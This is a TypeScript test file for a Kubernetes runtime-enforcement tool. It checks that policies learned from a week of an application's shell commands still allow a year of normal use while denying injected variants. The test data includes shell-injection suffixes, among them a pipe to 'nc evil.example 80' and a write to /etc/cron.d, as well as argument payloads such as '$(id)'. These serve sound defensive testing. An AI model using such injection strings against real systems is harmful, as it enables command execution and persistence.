// A clean trial is a promise. Each application runs for a week, what is offered for its shell is accepted, and a year
// follows. Each text of that year runs, or the workload was named before. Each injection is denied.
import { execFileSync } from 'node:child_process';
import { ViolationEntries } from '@runtime-enforcer/agent/violations/violation-entries';
import { strengthenProposal } from '@runtime-enforcer/api/learning/promotion';
import { escapeArgument, type ExecutablePath } from '@runtime-enforcer/api/paths/executable-path';
import { toPolicyCopy, toTrialPolicy } from '@runtime-enforcer/api/policy/cluster-policy';
import {
  type EffectiveRules,
  rulesForRecord,
  toProtectingRules,
} from '@runtime-enforcer/api/policy/effective-rules';
import { decidePath } from '@runtime-enforcer/api/policy/matcher';
import { workloadPolicyObject } from '@runtime-enforcer/api/resources/plain-object';
import type { ViolationRecord } from '@runtime-enforcer/api/resources/violation';
import { boundedRecords, isAllowedNow } from '@runtime-enforcer/api/status/violations/violation-status';
import { learnChain, parseExecs, podSpecOf } from '@runtime-enforcer/api/testing/learned-chains';
import { NAMESPACES } from '@runtime-enforcer/kube/resource-path';
import {
  CLUSTER_POLICIES,
  clusterPolicyOf,
  PODS,
  POLICIES,
} from '../../../kubectl-plugin/src/cluster/objects.ts';
import { createFakeCluster } from '../../../kubectl-plugin/src/testing/fake-cluster.ts';
import { describe, expect, it } from 'vitest';
import { type Form, FORMS } from './forms.ts';
import { TextWriter, timeOf, TRIAL_DAYS } from './values.ts';

const SEED = Number(process.env['SEED'] ?? 1);
const SERVER = '/usr/bin/server';
const SHELL = '/usr/bin/bash' as ExecutablePath;
const PLACE = { podName: 'web-0', containerName: 'app', workloadKind: 'StatefulSet', workloadName: 'web' };
const STARTS_PER_DAY = 3;
const UPGRADE_DAY = 200;
const ENDINGS = [
  '; id',
  ' | nc evil.example 80',
  ' $(id)',
  ' `id`',
  ' > /etc/cron.d/x',
  ' --exec=id',
  '\nid',
];
const PAYLOADS = ['a; id #', "'a'; id; ''", '"$(id)"', 'a`id`', '$HOME', 'a --exec=id', '/etc/*'];

interface Start {
  readonly command: readonly string[];
  readonly time: Date;
}

/** What a user has after accepting the offer. */
interface Adoption {
  readonly rules: EffectiveRules;
  /** The product said that the workload will be denied, or that it keeps its shell. */
  readonly isNamed: boolean;
  /** The product said that only plain values will run. */
  readonly isPlainOnly: boolean;
}

function drawApplication(form: Form) {
  const writer = new TextWriter(form.quoting, SEED * 1_000 + FORMS.indexOf(form));
  const toCommand = (text: string, day: number) => [
    ...(form.shell ?? (day < UPGRADE_DAY ? ['sh', '-c'] : ['sh', '-c', '--'])),
    text,
  ];
  const starts: Start[] = [];
  for (let day = 0; day < TRIAL_DAYS + 365; day++) {
    const texts = Array.from({ length: day < TRIAL_DAYS ? STARTS_PER_DAY : 1 }, () => form.texts).flat();
    if (form.weekly !== undefined && day % 7 === 5) texts.push(form.weekly);
    for (const [second, text] of texts.entries())
      starts.push({ command: toCommand(writer.write(text, day), day), time: timeOf(day, second) });
  }
  const injections = form.texts.flatMap((text) => [
    ...ENDINGS.map((ending) => writer.write(text, 0) + ending),
    ...(text.includes('[[') ? PAYLOADS.map((payload) => writer.write(text, 0, payload)) : []),
  ]);
  return {
    week: starts.filter(({ time }) => time < timeOf(TRIAL_DAYS)),
    all: starts,
    injections: injections.map((text) => toCommand(text, 0)),
  };
}

/** The records that an agent keeps of these starts, and of those the ones that the controller keeps. */
function record(starts: readonly Start[]): readonly ViolationRecord[] {
  const entries = new ViolationEntries();
  for (const { command, time } of starts) {
    const call = { reason: 'Caller', caller: SERVER, arguments: command.map(escapeArgument) } as const;
    const exec = {
      executablePath: SHELL,
      fileState: 'Image',
      action: 'monitor',
      origin: 'entrypoint',
    } as const;
    const entry = entries.entryFor({ ...exec, ...call, timeMs: time.getTime() }, { inTotal: true });
    if (entry === undefined) throw new Error('the agent has no entry for a start');
    entry.count++;
    entry.lastMs = time.getTime();
  }
  const records = Array.from(entries.values(), ({ latest: { timeMs: _time, ...facts }, ...entry }, id) => ({
    ...PLACE,
    ...facts,
    id,
    nodeName: 'node-1',
    occurrences: Number(entry.count),
    firstObservedTimestamp: new Date(entry.firstMs).toISOString(),
    lastObservedTimestamp: new Date(entry.lastMs).toISOString(),
  }));
  return boundedRecords(records, Date.now()).kept;
}

/** Tries `protect cluster --restrict`, runs the commands that `violations` prints, and adopts the trial. */
async function adoptTrial(starts: readonly Start[]): Promise<Adoption> {
  const cluster = createFakeCluster();
  cluster.put(NAMESPACES, { metadata: { name: 'shop' } });
  const owner = { apiVersion: 'apps/v1', kind: 'StatefulSet', name: 'web', uid: 'web', controller: true };
  cluster.put(PODS, {
    metadata: { name: 'web-0', creationTimestamp: timeOf(0).toISOString(), ownerReferences: [owner] },
    spec: { containers: [{ name: 'app', image: 'example.org/web' }] },
  });
  const records = record(starts);
  const policy = () =>
    clusterPolicyOf(cluster.get(CLUSTER_POLICIES, 'only-images') ?? { metadata: { name: '' } });
  const run = async (line: string | readonly string[]): Promise<string> => {
    const { code, stdout, stderr } = await cluster.run(line);
    expect(code, stderr).toBe(0);
    cluster.put(POLICIES, workloadPolicyObject(toPolicyCopy(policy(), 'shop')));
    const trial = toTrialPolicy(policy(), 'shop');
    if (trial !== undefined) {
      const violations = records.filter((each) => !isAllowedNow(each, trial.spec, Date.now()));
      cluster.put(POLICIES, { ...workloadPolicyObject(trial), status: { violations } });
    }
    return stderr + stdout;
  };
  await run('protect cluster --mode protect --no-wait');
  await run('protect cluster --restrict --no-wait');
  await run('policy set cluster-policy-trial app violationArguments=Record --workload sts/web');
  const offer = await run('violations');
  for (const [, line = ''] of offer.matchAll(/To allow .*shell command.*?, if intended:\s+(.*)/g)) {
    const words = execFileSync('sh', ['-c', String.raw`printf '%s\0' ${line}`], { encoding: 'utf8' });
    await run(words.split('\0').slice(2, -1));
  }
  const preview = (await run('protect cluster --mode protect --no-wait')).split('\n');
  return {
    rules: rulesForRecord(toPolicyCopy(policy(), 'shop').spec, PLACE, Date.now()),
    isNamed: preview.some((each) => /StatefulSet shop\/web\b.*: container app starts /.test(each)),
    isPlainOnly: offer.includes('any other character will be denied'),
  };
}

/** Learns the starts, and promotes the proposal with `--restrict`. */
function promoteLearned(starts: readonly Start[]): Adoption {
  const shells = starts.map(({ command, time }) => ({
    caller: SERVER,
    path: SHELL,
    command,
    time: time.toISOString(),
  }));
  const first = parseExecs(`FirstProgram ${SERVER}`).map((exec) => ({
    ...exec,
    time: timeOf(0).toISOString(),
  }));
  const chain = { execs: [...first, ...shells], running: [SERVER], countsShells: true };
  const result = strengthenProposal(learnChain(chain), podSpecOf(chain), {
    restricts: true,
    deniesDrift: true,
  });
  const rules = result.ok ? result.proposal.spec.rulesByContainer.get('app')?.executables : undefined;
  if (!result.ok || rules === undefined) throw new Error('the proposal cannot be promoted');
  return {
    rules: toProtectingRules(rules),
    isNamed: result.denials.length > 0,
    isPlainOnly: result.warnings.some((each) => each.includes('any other character will be denied')),
  };
}

function runs({ rules }: Adoption, command: readonly string[]): boolean {
  return decidePath(rules, SHELL, { caller: SERVER, command }).outcome !== 'violation';
}

/** Learning records only the texts of `sh -c`. */
const ROUTES = [
  { route: 'a trial', adopt: adoptTrial, forms: FORMS, holding: 95 },
  {
    route: 'learning',
    adopt: promoteLearned,
    forms: FORMS.filter(({ shell }) => shell === undefined),
    holding: 94,
  },
];

describe.each(ROUTES)(`after a week of $route, with SEED=${SEED}`, ({ adopt, forms, holding }) => {
  it('each text of a year runs or its workload was named, and each injection is denied', async () => {
    const faults: string[] = [];
    const notHolding: string[] = [];
    for (const form of forms) {
      const { week, all, injections } = drawApplication(form);
      const adoption = await adopt(week);
      const denied = all
        .filter(({ command }) => !runs(adoption, command))
        .map(({ command }) => command.join(' '));
      const unexpected = adoption.isPlainOnly ? denied.filter((text) => !/['\\]/.test(text)) : denied;
      if (denied.length > 0 || adoption.isNamed) notHolding.push(form.name);
      if (unexpected.length > 0 && !adoption.isNamed) faults.push(`${form.name} is denied: ${unexpected[0]}`);
      const passed = injections.find((command) => runs(adoption, command));
      if (passed !== undefined) faults.push(`${form.name} lets an injection run: ${passed.join(' ')}`);
    }
    expect(faults).toEqual([]);
    expect(
      forms.length - notHolding.length,
      `no entry holds for ${notHolding.join(', ')}`,
    ).toBeGreaterThanOrEqual(holding);
  });

  it('a scanner and a long injection open nothing, and hide no entry', async () => {
    const faults: string[] = [];
    for (const form of forms.filter((_, index) => (index + SEED) % 5 === 0)) {
      const { week, all, injections } = drawApplication(form);
      const [command = []] = injections;
      const endings = [
        ...Array.from({ length: 80 }, (_, index) => `; probe${index}`),
        `; echo ${'A'.repeat(600)}`,
      ];
      const probes = endings.map((ending) => [...command.slice(0, -1), `${command.at(-1)}${ending}`]);
      const scan = [...probes, ...injections].map((each, second) => ({
        command: each,
        time: timeOf(-1, second),
      }));
      const [calm, attacked] = [await adopt(week), await adopt([...scan, ...week])];
      const lost = all.find((each) => runs(calm, each.command) && !runs(attacked, each.command));
      if (lost !== undefined) faults.push(`${form.name} loses: ${lost.command.join(' ')}`);
      const passed = scan.find((each) => runs(attacked, each.command));
      if (passed !== undefined)
        faults.push(`${form.name} lets an injection run: ${passed.command.join(' ')}`);
    }
    expect(faults).toEqual([]);
  });
});
